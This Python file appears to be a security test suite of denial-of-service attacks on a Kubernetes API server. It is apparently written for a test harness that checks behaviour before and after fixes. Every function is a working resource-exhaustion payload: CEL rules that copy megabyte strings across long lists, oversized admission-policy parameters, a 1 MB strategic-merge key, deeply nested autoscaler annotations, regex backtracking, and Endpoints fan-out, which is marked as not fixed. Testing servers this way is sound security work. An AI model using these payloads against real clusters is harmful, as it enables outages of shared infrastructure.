"""Attacks with input that grows inside a node, mostly because a long text is copied for each item of a long list.

Each description says what a node did before the fix. Some only kept a worker thread busy, which the judge does not notice.
"""

import time

from admission import DEFAULT, SECRETS, bind, named, policy
from attacker import PODS, pod_spec
from custom_resources import ANYTHING, DEFINITIONS, definition, thing, things
from network import SERVICES, address, ports
from pods import add_fake_nodes
from workloads import APPS, workload

AUTOSCALERS = "/apis/autoscaling/v1/namespaces/default/horizontalpodautoscalers"


def check_with_rule(attacker, rule, may_be_refused=False, **spec):
    create = attacker.ask if may_be_refused else attacker.must
    create("POST", DEFINITIONS, definition(spec=ANYTHING | {"x-kubernetes-validations": [{"rule": rule}]}))
    attacker.ask("POST", things(), thing(spec))


def long_key_in_many_errors(attacker):
    """Each of 1,000 validations fails with an error that quotes a missing key of 1.4 MB."""
    assert policy(attacker, "p", validations=[{"expression": "object.data[object.data.a] == ''"}] * 1_000) == 201
    bind(attacker, "p")
    attacker.ask("POST", SECRETS, named("s", data={"a": "A" * 1_390_000}))


def long_field_names_in_a_mutation(attacker):
    """A mutation repeats a map with long keys. The rule's only large texts are these keys."""
    attacker.must("POST", DEFINITIONS, definition())
    attacker.must("POST", things(), thing({"m": {f"{n:01000}": 0 for n in range(100)}, "l": [0] * 1_900}))
    mutation = {"patchType": "JSONPatch", "jsonPatch": {"expression": "[{'op': 'add', 'path': '/a', 'value': params.spec.l.map(x, params.spec.m)}]"}}
    kind = {"apiVersion": "a.test/v1", "kind": "Thing0"}
    assert policy(attacker, "p", "mutating", mutations=[mutation], reinvocationPolicy="Never", paramKind=kind) == 201
    bind(attacker, "p", kind="mutating", paramRef={"name": "t", "parameterNotFoundAction": "Deny"})
    attacker.ask("POST", SECRETS, named("s"))


def long_field_names_in_format(attacker):
    """A rule formats a map with long keys 5,000 times."""
    check_with_rule(attacker, "'%s'.format([self.l.map(x, self.m)]) != ''", l=[0] * 5_000, m={f"{n:01000}": 0 for n in range(100)})


def long_numbers_in_format(attacker):
    """A rule formats half a million numbers of 309 digits."""
    check_with_rule(attacker, "'%s'.format([self.l.map(x, self.m)]) != ''", l=[0] * 540, m=[1e308] * 1_000)


def copies_of_a_long_url(attacker):
    """A rule copies the path of a long URL for each item of a list."""
    rule = "cel.bind(u, url(self.u), self.l.map(x, u.getEscapedPath())).size() > 0"
    check_with_rule(attacker, rule, u="http://a/" + "a" * 1_000_000, l=[0] * 2_000)


def parameters_that_defaults_enlarge(attacker):
    """A binding selects 100 tiny objects, whose schema has gained a large default."""
    attacker.must("POST", DEFINITIONS, definition())
    attacker.repeat(lambda n: attacker.must("POST", things(), thing({}, f"t{n}")), 100)
    large = ANYTHING | {"default": {"a": [[{"": {"": {"": 0}}}] * 1_000] * 11}}
    spec = {"type": "object", "properties": {"a": large}}
    attacker.must("PATCH", DEFINITIONS + "/things0.a.test", definition(spec=spec), "application/merge-patch+json")
    assert policy(attacker, "p", validations=[{"expression": "true"}], paramKind={"apiVersion": "a.test/v1", "kind": "Thing0"}) == 201
    bind(attacker, "p", paramRef={"selector": {}, "parameterNotFoundAction": "Deny"})
    attacker.ask("POST", SECRETS, named("s"))


def comparisons_with_a_heavy_value(attacker):
    """Each comparison weighs a list of four million shared values, and pays only for the lighter operand."""
    rule = "cel.bind(b, self.m.map(x, self.m), self.l.all(x, b != null))"
    check_with_rule(attacker, rule, m=[0] * 2_000, l=[0] * 300)


def long_merge_key_and_many_elements(attacker):
    """A strategic merge patch encodes a stored merge key of 1 MB again for each of its own elements."""
    template = {"spec": pod_spec(imagePullSecrets=[{"name": "a" * 1_000_000}])}
    attacker.must("POST", f"{DEFAULT}/podtemplates", named("t", template=template))
    patch = {"template": {"spec": {"imagePullSecrets": [{"name": f"s{n}"} for n in range(8_000)]}}}
    attacker.ask("PATCH", f"{DEFAULT}/podtemplates/t", patch, "application/strategic-merge-patch+json")


def long_name_of_token_volume(attacker):
    """Each container gets a mount that repeats the name of the pod's token volume."""
    containers = [{"name": "c"}] * 1_024
    spec = {"containers": containers, "initContainers": containers, "volumes": [{"name": "kube-api-access-" + "a" * 1_400_000}]}
    attacker.ask("POST", PODS, {"metadata": {"name": "p"}, "spec": spec})


def dense_json_in_autoscaler_annotation(attacker):
    """Version 1 of an autoscaler has JSON in annotations. The limits of a body count that JSON as one value."""
    nested = '{"":' * 100 + "0" + "}" * 100
    metric = '{"type":"Resource","resource":{"name":"memory","target":{"type":"Utilization","averageUtilization":1}},"x":[%s]}'
    metrics = "[" + ",".join([metric % ",".join([nested] * 1_000)] * 3) + "]"
    metadata = {"generateName": "h", "annotations": {"autoscaling.alpha.kubernetes.io/metrics": metrics}}
    spec = {"scaleTargetRef": {"kind": "Deployment", "name": "d"}, "maxReplicas": 1, "targetCPUUtilizationPercentage": 50}
    attacker.repeat(lambda _: attacker.ask("POST", AUTOSCALERS, {"metadata": metadata, "spec": spec}), 4, threads=4, seconds=5)
    attacker.repeat(lambda _: attacker.ask("GET", AUTOSCALERS), 4, threads=4, seconds=3)


def deep_json_in_autoscaler_annotation(attacker):
    """An annotation has as many levels as the JSON parser reads. Inside the stored object it has two more."""
    metadata = {"name": "h", "annotations": {"autoscaling.alpha.kubernetes.io/behavior": '{"x":' * 127 + "0" + "}" * 127}}
    attacker.ask("POST", AUTOSCALERS, {"metadata": metadata, "spec": {"scaleTargetRef": {"kind": "Deployment", "name": "d"}, "maxReplicas": 1}})
    attacker.ask("GET", AUTOSCALERS)


def long_provisioner_for_many_claims(attacker):
    """A StorageClass's provisioner has 250 KB, and a StatefulSet has 1,000 claims of this class."""
    attacker.ask("POST", "/apis/storage.k8s.io/v1/storageclasses", named("long", provisioner="a" * 250_000))
    claim = {"accessModes": ["ReadWriteOnce"], "storageClassName": "long", "resources": {"requests": {"storage": "1"}}}
    claims = [named(f"c{number}", spec=claim) for number in range(100)]
    attacker.must("POST", f"{APPS}/statefulsets", workload("s", replicas=10, podManagementPolicy="Parallel", volumeClaimTemplates=claims))
    time.sleep(9)


def overhead_that_no_node_has(attacker):
    """A RuntimeClass gives a pod 700 resources with long names, and each of 1,000 nodes lacks all of them."""
    add_fake_nodes(attacker, 1_000)
    overhead = {f"a.example/{number:01000}": "1" for number in range(700)}
    attacker.ask("POST", "/apis/node.k8s.io/v1/runtimeclasses", named("r", handler="runc", overhead={"podFixed": overhead}))
    attacker.ask("POST", PODS, named("p", spec=pod_spec(runtimeClassName="r", tolerations=[{"operator": "Exists"}])))
    time.sleep(5)


def ports_copied_to_many_slices(attacker):
    """Each subset of some Endpoints has 1,000 ports, and addresses for eleven EndpointSlices. Not fixed: about 600 MB."""
    addresses = [{"ip": address(number)} for number in range(901)] + [{"ip": "2001::1"}]
    subsets = [{"addresses": addresses, "ports": ports(1_024 - number)} for number in range(8)]
    for name in "abcdefgh":
        attacker.must("POST", "/api/v1/namespaces/default/endpoints", named(name, subsets=subsets))
    attacker.repeat(lambda n: attacker.must("POST", SERVICES, named("abcdefgh"[n], spec={"ports": ports(1)})), 8)
    time.sleep(7)


def operators_after_parentheses(attacker):
    """Each of 63 parentheses is followed by 248 operators, so the tree has 15,600 levels."""
    check_with_rule(attacker, "(" * 63 + "self" + (")" + ".a" * 248) * 63, may_be_refused=True)


def deep_value_from_object_literals(attacker):
    """Object literals do not count as constructors, so a value gets 9,900 levels."""
    wrap = ".map(x," + "Object{a:" * 60 + "x" + "}" * 60 + ")"
    check_with_rule(attacker, "'%s'.format([1]" + wrap * 165 + ") != ''", may_be_refused=True)


def long_text_compared_with_durations(attacker):
    """Each comparison parses 1.3 MB, and costs one step."""
    check_with_rule(attacker, "self.l.all(x, self.s != duration('1s'))", s="0h" * 650_000, l=[0] * 1_000)


def find_all_that_rereads_the_text(attacker):
    """The search for each of 16,000 matches reads to the end of the text."""
    check_with_rule(attacker, "self.s.findAll('a*a*a*a*a*a*b|a').size() > 0", s="a" * 16_000)


def built_map_compared_with_an_object(attacker):
    """Each comparison is quadratic, and pays the linear weight of the object."""
    members = {f"{n:04}": 0 for n in range(4_000)}
    check_with_rule(attacker, f"cel.bind(m, {members}, self.l.all(x, m == self.m))", m=members, l=[0] * 700)


def lookups_with_a_long_key(attacker):
    """Each look-up compares 1.3 MB for free."""
    lookups = " && ".join(["m[k]"] * 50)
    rule = "cel.bind(k, self.s + '', cel.bind(m, {self.s: true}, self.l.all(x, %s)))" % lookups
    check_with_rule(attacker, rule, s="a" * 1_300_000, l=[0] * 20_000)


def blank_audit_annotations(attacker):
    """Each annotation trims 250 KB of spaces, for each binding and each parameter."""
    attacker.repeat(lambda n: attacker.must("POST", f"{DEFAULT}/configmaps", named(f"c{n}")), 100)
    notes = [{"key": f"k{n}", "valueExpression": "object.metadata.annotations.a"} for n in range(20)]
    assert policy(attacker, "p", auditAnnotations=notes, paramKind={"apiVersion": "v1", "kind": "ConfigMap"}) == 201
    bind(attacker, "p", 100, paramRef={"selector": {}, "parameterNotFoundAction": "Deny"})
    attacker.ask("POST", SECRETS, {"metadata": {"name": "s", "annotations": {"a": " " * 250_000}}})
